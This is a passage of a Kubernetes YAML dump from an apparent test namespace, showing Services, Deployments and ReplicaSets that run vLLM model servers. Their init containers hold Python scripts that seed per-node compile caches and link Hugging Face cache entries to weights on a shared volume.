    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/role: decode
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:44:11Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: with-adapter
  name: with-adapter
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: with-adapter
    uid: f8b0f3c0-da9d-4c2e-bb69-fb53b9307e7b
  uid: 9fc82493-5293-4b62-8956-c981f1d111fb
spec:
  clusterIP: 10.96.219.82
  clusterIPs:
  - 10.96.219.82
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/vllmservice: with-adapter
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:44:15Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: with-draft-0
    modelserving.volcano.sh/name: with-draft
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: with-draft-0-server-0-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: with-draft
    uid: 17a62385-0dab-4092-9b46-c79fb5ce47c4
  uid: 45d3e802-3482-47e8-94e2-2d106f5d663b
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: with-draft-0
    modelserving.volcano.sh/name: with-draft
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: apps/v1
kind: Deployment
metadata:
  annotations:
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "9"
    gangway.dev/weights: 344e4b06dc0eba60/1111111111111111111111111111111111111111
    gangway.dev/weights-format: HuggingFace/
  creationTimestamp: "2027-01-10T03:44:09Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: included
  name: included
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: included
    uid: 92b85b96-6c64-42c8-bf4a-bf333d43e8ca
  uid: 02967994-9b9a-4dbd-8f01-9c601a63aa65
spec:
  progressDeadlineSeconds: 2400
  replicas: 1
  revisionHistoryLimit: 10
  selector:
    matchLabels:
      gangway.dev/vllmservice: included
  strategy:
    rollingUpdate:
      maxSurge: 0
      maxUnavailable: 1
    type: RollingUpdate
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: included
    spec:
      containers:
      - args:
        - /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        - name: MODEL_PATH
          value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
        - name: FLASHINFER_WORKSPACE_BASE
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/flashinfer/9c2c676be323
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 1800
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 1
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |-
          import sys, traceback
          try:
              exec(sys.argv.pop(1), {"__name__": "__main__"})
          except Exception:
              traceback.print_exc()
        - |
          """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

          The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
          text, so it has no dollar sign.
          """

          import os
          import shutil
          import sys
          import tempfile
          from contextlib import suppress
          from fnmatch import fnmatch
          from pathlib import Path

          # Each node has taken what those before it had, so the latest few have nearly everything.
          SOURCES = 4
          # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
          LARGE_BYTES = 1 << 20
          NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


          def entries(folder: Path) -> list[Path]:
              return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


          def state(path: Path) -> object:
              if path.is_dir():
                  return {entry.name: state(entry) for entry in entries(path)}
              status = path.stat()
              return status.st_size, status.st_mtime_ns


          class Seed:
              def __init__(self, source: Path, own: Path) -> None:
                  self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
                  self.own = own

              def add_missing(self, source: Path, target: Path) -> None:
                  for entry in entries(source):
                      # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                      with suppress(OSError):
                          if not (target / entry.name).exists():
                              self.add(entry, target / entry.name)
                          elif entry.is_dir():
                              self.add_missing(entry, target / entry.name)

              def add(self, source: Path, target: Path) -> None:
                  """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
                  with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                      before = state(source)
                      self.copy(source, Path(scratch, "copy"))
                      if state(source) == before:
                          Path(scratch, "copy").rename(target)

              def copy(self, source: Path, target: Path) -> None:
                  if source.is_dir():
                      target.mkdir()
                      for entry in entries(source):
                          self.copy(entry, target / entry.name)
                  elif source.suffix in (".json", ".py"):
                      # Triton and vLLM list their files with whole paths.
                      target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
                  elif source.stat().st_size < LARGE_BYTES:
                      shutil.copy(source, target)
                  else:
                      try:
                          os.link(source, target)
                      except OSError:
                          shutil.copy(source, target)


          def seeded_at(node: Path) -> float:
              try:
                  return (node / ".seeded").stat().st_mtime
              except OSError:
                  return 0


          def main() -> None:
              caches = Path(sys.argv[1])
              own = caches / "nodes" / sys.argv[2]
              own.mkdir(parents=True, exist_ok=True)
              others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
              # Pods of Gangway 0.4.0 compile to the folder of the model itself.
              for source in [*others[:SOURCES], caches]:
                  with suppress(OSError):
                      Seed(source, own).add_missing(source, own)
              (own / ".seeded").touch()


          if __name__ == "__main__":
              main()
        - /gangway/caches/Qwen--Qwen3-8B
        - $(GANGWAY_NODE_NAME)
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: gangway-caches
        resources: {}
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 135
      volumes:
      - name: gangway-weights
        persistentVolumeClaim:
          claimName: models
      - emptyDir: {}
        name: gangway-scratch
      - emptyDir:
          medium: Memory
        name: dshm
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:10Z"
    lastUpdateTime: "2027-01-10T03:44:10Z"
    message: Deployment has minimum availability.
    reason: MinimumReplicasAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:09Z"
    lastUpdateTime: "2027-01-10T03:44:10Z"
    message: ReplicaSet "included-589f9ffdbb" has successfully progressed.
    reason: NewReplicaSetAvailable
    status: "True"
    type: Progressing
  observedGeneration: 1
  readyReplicas: 1
  replicas: 1
  updatedReplicas: 1
---
apiVersion: apps/v1
kind: Deployment
metadata:
  annotations:
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "9"
    gangway.dev/weights: 7f694967f49be4b5/1111111111111111111111111111111111111111
    gangway.dev/weights-additional: org/adapter@0000000000000000000000000000000000000001
    gangway.dev/weights-format: Auto/
  creationTimestamp: "2027-01-10T03:44:12Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: with-adapter
  name: with-adapter
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: with-adapter
    uid: f8b0f3c0-da9d-4c2e-bb69-fb53b9307e7b
  uid: d5b9d51d-3d3d-4b85-9af5-33513d55de7e
spec:
  progressDeadlineSeconds: 2400
  replicas: 1
  revisionHistoryLimit: 10
  selector:
    matchLabels:
      gangway.dev/vllmservice: with-adapter
  strategy:
    rollingUpdate:
      maxSurge: 0
      maxUnavailable: 1
    type: RollingUpdate
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: with-adapter
    spec:
      containers:
      - args:
        - /gangway/volume/weights/org--base/1111111111111111111111111111111111111111
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        - name: MODEL_PATH
          value: /gangway/volume/weights/org--base/1111111111111111111111111111111111111111
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/triton
        - name: HF_HUB_CACHE
          value: /gangway/hub
        - name: FLASHINFER_WORKSPACE_BASE
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/flashinfer/9c2c676be323
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 1800
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 1
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/hub
          name: gangway-hub
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |
          """Fills a cache of Hugging Face's client with links to downloaded files. additional.go gives the arguments."""

          import json
          import os
          import sys
          from pathlib import Path

          # The engine may have another user.
          os.umask(0)
          for repository in json.loads(sys.argv[2]):
              cached = Path(sys.argv[1], "models--" + repository["model"].replace("/", "--"))
              manifest = Path(repository["folder"] + ".json")
              if not manifest.exists():
                  sys.exit(f"{repository['model']} is not on the volume. Annotate the model with gangway.dev/check-weights")
              for file in json.loads(manifest.read_bytes()):
                  link = cached / "snapshots" / repository["commit"] / file["path"]
                  link.parent.mkdir(parents=True, exist_ok=True)
                  link.unlink(missing_ok=True)
                  link.symlink_to(Path(repository["folder"], file["path"]))
              # An engine asks for main unless its flags name the revision too.
              for revision in ("main", repository["revision"]):
                  ref = cached / "refs" / revision
                  ref.parent.mkdir(parents=True, exist_ok=True)
                  ref.write_text(repository["commit"])
        - /gangway/hub
        - '[{"commit":"0000000000000000000000000000000000000001","folder":"/gangway/volume/weights/org--adapter/0000000000000000000000000000000000000001","model":"org/adapter","revision":"main"}]'
        env:
        - name: MODEL_PATH
          value: /gangway/volume/weights/org--base/1111111111111111111111111111111111111111
        - name: NVIDIA_VISIBLE_DEVICES
          value: void
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: gangway-links
        resources: {}
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/hub
          name: gangway-hub
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
      - command:
        - python3
        - -c
        - |-
          import sys, traceback
          try:
              exec(sys.argv.pop(1), {"__name__": "__main__"})
          except Exception:
              traceback.print_exc()
        - |
          """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

          The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
          text, so it has no dollar sign.
          """

          import os
          import shutil
          import sys
          import tempfile
          from contextlib import suppress
          from fnmatch import fnmatch
          from pathlib import Path

          # Each node has taken what those before it had, so the latest few have nearly everything.
          SOURCES = 4
          # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
          LARGE_BYTES = 1 << 20
          NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


          def entries(folder: Path) -> list[Path]:
              return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


          def state(path: Path) -> object:
              if path.is_dir():
                  return {entry.name: state(entry) for entry in entries(path)}
              status = path.stat()
              return status.st_size, status.st_mtime_ns


          class Seed:
              def __init__(self, source: Path, own: Path) -> None:
                  self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
                  self.own = own

              def add_missing(self, source: Path, target: Path) -> None:
                  for entry in entries(source):
                      # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                      with suppress(OSError):
                          if not (target / entry.name).exists():
                              self.add(entry, target / entry.name)
                          elif entry.is_dir():
                              self.add_missing(entry, target / entry.name)

              def add(self, source: Path, target: Path) -> None:
                  """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
                  with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                      before = state(source)
                      self.copy(source, Path(scratch, "copy"))
                      if state(source) == before:
                          Path(scratch, "copy").rename(target)

              def copy(self, source: Path, target: Path) -> None:
                  if source.is_dir():
                      target.mkdir()
                      for entry in entries(source):
                          self.copy(entry, target / entry.name)
                  elif source.suffix in (".json", ".py"):
                      # Triton and vLLM list their files with whole paths.
                      target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
                  elif source.stat().st_size < LARGE_BYTES:
                      shutil.copy(source, target)
                  else:
                      try:
                          os.link(source, target)
                      except OSError:
                          shutil.copy(source, target)


          def seeded_at(node: Path) -> float:
              try:
                  return (node / ".seeded").stat().st_mtime
              except OSError:
                  return 0


          def main() -> None:
              caches = Path(sys.argv[1])
              own = caches / "nodes" / sys.argv[2]
              own.mkdir(parents=True, exist_ok=True)
              others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
              # Pods of Gangway 0.4.0 compile to the folder of the model itself.
              for source in [*others[:SOURCES], caches]:
                  with suppress(OSError):
                      Seed(source, own).add_missing(source, own)
              (own / ".seeded").touch()


          if __name__ == "__main__":
              main()
        - /gangway/caches/org--base
        - $(GANGWAY_NODE_NAME)
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: gangway-caches
        resources: {}
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 135
      volumes:
      - emptyDir: {}
        name: gangway-hub
      - name: gangway-weights
        persistentVolumeClaim:
          claimName: models
      - emptyDir: {}
        name: gangway-scratch
      - emptyDir:
          medium: Memory
        name: dshm
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:13Z"
    lastUpdateTime: "2027-01-10T03:44:13Z"
    message: Deployment has minimum availability.
    reason: MinimumReplicasAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:13Z"
    lastUpdateTime: "2027-01-10T03:44:14Z"
    message: ReplicaSet "with-adapter-58946cd8d7" has successfully progressed.
    reason: NewReplicaSetAvailable
    status: "True"
    type: Progressing
  observedGeneration: 1
  readyReplicas: 1
  replicas: 1
  updatedReplicas: 1
---
apiVersion: apps/v1
kind: ReplicaSet
metadata:
  annotations:
    deployment.kubernetes.io/desired-replicas: "1"
    deployment.kubernetes.io/max-replicas: "1"
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "9"
    gangway.dev/weights: 344e4b06dc0eba60/1111111111111111111111111111111111111111
    gangway.dev/weights-format: HuggingFace/
  creationTimestamp: "2027-01-10T03:44:09Z"
  generation: 1
  labels:
    gangway.dev/vllmservice: included
    pod-template-hash: 589f9ffdbb
  name: included-589f9ffdbb
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: apps/v1
    blockOwnerDeletion: true
    controller: true
    kind: Deployment
    name: included
    uid: 02967994-9b9a-4dbd-8f01-9c601a63aa65
  uid: a76dec54-dc86-4f55-9bc1-3b1d6beeb52a
spec:
  replicas: 1
  selector:
    matchLabels:
      gangway.dev/vllmservice: included
      pod-template-hash: 589f9ffdbb
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: included
        pod-template-hash: 589f9ffdbb
    spec:
      containers:
      - args:
        - /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        - name: MODEL_PATH
          value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
        - name: FLASHINFER_WORKSPACE_BASE
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/flashinfer/9c2c676be323
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 1800
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 1
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |-
          import sys, traceback
          try:
              exec(sys.argv.pop(1), {"__name__": "__main__"})
          except Exception:
              traceback.print_exc()
        - |
          """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

          The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
          text, so it has no dollar sign.
          """

          import os
          import shutil
          import sys
          import tempfile
          from contextlib import suppress
          from fnmatch import fnmatch
          from pathlib import Path

          # Each node has taken what those before it had, so the latest few have nearly everything.
          SOURCES = 4
          # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
          LARGE_BYTES = 1 << 20
          NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


          def entries(folder: Path) -> list[Path]:
              return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


          def state(path: Path) -> object:
              if path.is_dir():
                  return {entry.name: state(entry) for entry in entries(path)}
              status = path.stat()
              return status.st_size, status.st_mtime_ns


          class Seed:
              def __init__(self, source: Path, own: Path) -> None:
                  self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
                  self.own = own

              def add_missing(self, source: Path, target: Path) -> None:
                  for entry in entries(source):
                      # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                      with suppress(OSError):
                          if not (target / entry.name).exists():
                              self.add(entry, target / entry.name)
                          elif entry.is_dir():
                              self.add_missing(entry, target / entry.name)

              def add(self, source: Path, target: Path) -> None:
                  """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
                  with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                      before = state(source)
                      self.copy(source, Path(scratch, "copy"))
                      if state(source) == before:
                          Path(scratch, "copy").rename(target)

              def copy(self, source: Path, target: Path) -> None:
                  if source.is_dir():
                      target.mkdir()
                      for entry in entries(source):
                          self.copy(entry, target / entry.name)
                  elif source.suffix in (".json", ".py"):
                      # Triton and vLLM list their files with whole paths.
                      target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
                  elif source.stat().st_size < LARGE_BYTES:
                      shutil.copy(source, target)
                  else:
                      try:
                          os.link(source, target)
                      except OSError:
                          shutil.copy(source, target)


          def seeded_at(node: Path) -> float:
              try:
                  return (node / ".seeded").stat().st_mtime
              except OSError:
                  return 0


          def main() -> None:
              caches = Path(sys.argv[1])
              own = caches / "nodes" / sys.argv[2]
              own.mkdir(parents=True, exist_ok=True)
              others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
              # Pods of Gangway 0.4.0 compile to the folder of the model itself.
              for source in [*others[:SOURCES], caches]:
                  with suppress(OSError):
                      Seed(source, own).add_missing(source, own)
              (own / ".seeded").touch()


          if __name__ == "__main__":
              main()
        - /gangway/caches/Qwen--Qwen3-8B
        - $(GANGWAY_NODE_NAME)
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: gangway-caches
        resources: {}
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 135
      volumes:
      - name: gangway-weights
        persistentVolumeClaim:
          claimName: models
      - emptyDir: {}
        name: gangway-scratch
      - emptyDir:
          medium: Memory
        name: dshm
status:
  availableReplicas: 1
  fullyLabeledReplicas: 1
  observedGeneration: 1
  readyReplicas: 1
  replicas: 1
---
apiVersion: apps/v1
kind: ReplicaSet
metadata:
  annotations:
    deployment.kubernetes.io/desired-replicas: "1"
    deployment.kubernetes.io/max-replicas: "1"
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "9"
    gangway.dev/weights: 7f694967f49be4b5/1111111111111111111111111111111111111111
    gangway.dev/weights-additional: org/adapter@0000000000000000000000000000000000000001
    gangway.dev/weights-format: Auto/
  creationTimestamp: "2027-01-10T03:44:13Z"
  generation: 1
  labels:
    gangway.dev/vllmservice: with-adapter
    pod-template-hash: 58946cd8d7
  name: with-adapter-58946cd8d7
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: apps/v1
    blockOwnerDeletion: true
    controller: true
    kind: Deployment
    name: with-adapter
    uid: d5b9d51d-3d3d-4b85-9af5-33513d55de7e
  uid: 865478a4-136a-4fbe-a51c-7e4a351828f3
spec:
  replicas: 1
  selector:
    matchLabels:
      gangway.dev/vllmservice: with-adapter
      pod-template-hash: 58946cd8d7
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: with-adapter
        pod-template-hash: 58946cd8d7
    spec:
      containers:
      - args:
        - /gangway/volume/weights/org--base/1111111111111111111111111111111111111111
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        - name: MODEL_PATH
          value: /gangway/volume/weights/org--base/1111111111111111111111111111111111111111
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/triton
        - name: HF_HUB_CACHE
          value: /gangway/hub
        - name: FLASHINFER_WORKSPACE_BASE
          value: /gangway/caches/org--base/nodes/$(GANGWAY_NODE_NAME)/flashinfer/9c2c676be323
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 1800
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 1
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/hub
          name: gangway-hub
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |
          """Fills a cache of Hugging Face's client with links to downloaded files. additional.go gives the arguments."""

          import json
          import os
          import sys
          from pathlib import Path

          # The engine may have another user.
          os.umask(0)
          for repository in json.loads(sys.argv[2]):
              cached = Path(sys.argv[1], "models--" + repository["model"].replace("/", "--"))
              manifest = Path(repository["folder"] + ".json")
              if not manifest.exists():
